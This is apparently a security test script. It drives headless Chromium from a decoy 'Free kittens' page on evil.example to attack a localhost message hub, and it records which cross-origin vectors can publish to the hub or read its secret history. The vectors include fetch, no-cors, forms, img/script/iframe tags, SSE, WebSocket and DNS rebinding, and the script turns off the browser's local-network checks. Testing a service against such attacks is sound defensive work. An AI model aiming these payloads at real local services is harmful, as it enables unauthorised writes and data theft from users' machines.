"""Attacks a hub on localhost from cross-origin pages. Usage: evil_page.py HUB_PORT

Prints the name of each attacker and every method by which it read a message. The caller detects writes by subscribing.
CHROMIUM is the path of the browser executable.
"""

import http.server
import os
import sys
import threading

from playwright.sync_api import sync_playwright

HUB_PORT = sys.argv[1]

# Runs in the page. Each published message includes `attacker`, so that subscribers can identify its source.
ATTACK = """async ([hub, attacker]) => {
  const leaks = [];
  const recordLeak = (vector, text) => String(text).includes("secret") && leaks.push(vector);
  const nextEvent = (target, ...events) =>
    new Promise((resolve) => events.forEach((event) => target.addEventListener(event, resolve)));
  const add = (name, attributes, parent = document.body) => {
    const element = Object.assign(document.createElement(name), attributes);
    parent.append(element);
    return element;
  };
  const publishUrl = (vector) => `${hub}/ops/publish?message=${attacker}+${vector}`;
  const historyUrl = (kind) => `${hub}/ops/${kind}?since=all`;

  for (const [vector, address, options] of [
    ["fetch", `${hub}/ops`, {}],
    ["no-cors", `${hub}/ops`, { mode: "no-cors" }],
    ["json", hub, { headers: { "Content-Type": "application/json" } }],
    ["command", `${hub}/v1/publish`, { mode: "no-cors" }],
  ]) {
    const text = `${attacker} ${vector}`;
    const body = { json: { topic: "ops", message: text }, command: { channel: "ops", data: text } }[vector];
    await fetch(address, { method: "POST", body: body ? JSON.stringify(body) : text, ...options }).catch(() => {});
  }
  await nextEvent(add("img", { src: publishUrl("image") }), "load", "error");
  await nextEvent(add("script", { src: publishUrl("script") }), "load", "error");
  await nextEvent(add("iframe", { src: publishUrl("frame") }), "load", "error");
  const frame = add("iframe", { name: "response" });
  const form = add("form", { action: `${hub}/ops`, method: "post", enctype: "text/plain", target: "response" });
  add("input", { name: `${attacker} form`, value: "" }, form);
  const submitted = nextEvent(frame, "load");
  form.submit();
  await submitted;

  for (const address of [`${historyUrl("json")}&poll=1`, `${hub}/v1/history?channel=ops`]) {
    recordLeak(address.slice(hub.length), await fetch(address).then((response) => response.text(), () => ""));
  }
  const events = new EventSource(historyUrl("sse"));
  recordLeak("event stream", (await nextEvent(events, "message", "error")).data);
  events.close();
  const listener = new WebSocket(historyUrl("ws").replace("http", "ws"));
  listener.onmessage = ({ data }) => recordLeak("websocket", data) && listener.close();
  await nextEvent(listener, "close");
  const socket = new WebSocket(`${hub.replace("http", "ws")}/v1/connect`);
  socket.onopen = () => socket.send(JSON.stringify({ op: "publish", channel: "ops", data: `${attacker} websocket`, id: 1 }));
  socket.onmessage = () => socket.close();
  await nextEvent(socket, "close");
  return leaks;
}"""


class Page(http.server.BaseHTTPRequestHandler):
    def do_GET(self):
        self.send_response(200)
        self.send_header("Content-Type", "text/html")
        self.end_headers()
        self.wfile.write(b"<!doctype html><title>Free kittens</title>")

    def log_message(self, *_):
        pass


server = http.server.ThreadingHTTPServer(("127.0.0.1", 0), Page)
threading.Thread(target=server.serve_forever, daemon=True).start()
attacker_host = f"evil.example:{server.server_port}"

with sync_playwright() as playwright:
    # Newer browsers prompt before a page may use the local network. The hub must not rely on that.
    arguments = [
        "--no-sandbox",
        "--host-resolver-rules=MAP evil.example 127.0.0.1",
        "--disable-features=LocalNetworkAccessChecks,BlockInsecurePrivateNetworkRequests",
    ]
    browser = playwright.chromium.launch(executable_path=os.environ["CHROMIUM"], args=arguments)
    for attacker, page_url, hub in [
        ("other-site", f"http://{attacker_host}/", f"http://127.0.0.1:{HUB_PORT}"),
        ("other-port", f"http://localhost:{server.server_port}/", f"http://localhost:{HUB_PORT}"),
        # DNS rebinding: the name first resolved to the attacker's server, and now resolves to localhost.
        ("rebinder", f"http://evil.example:{HUB_PORT}/kittens", f"http://evil.example:{HUB_PORT}"),
    ]:
        page = browser.new_page()
        page.route("**/kittens", lambda route: route.fulfill(body="<!doctype html>", content_type="text/html"))
        page.goto(page_url)
        print(attacker)
        for vector in page.evaluate(ATTACK, [hub, attacker]):
            print(attacker, "read via", vector)
    browser.close()
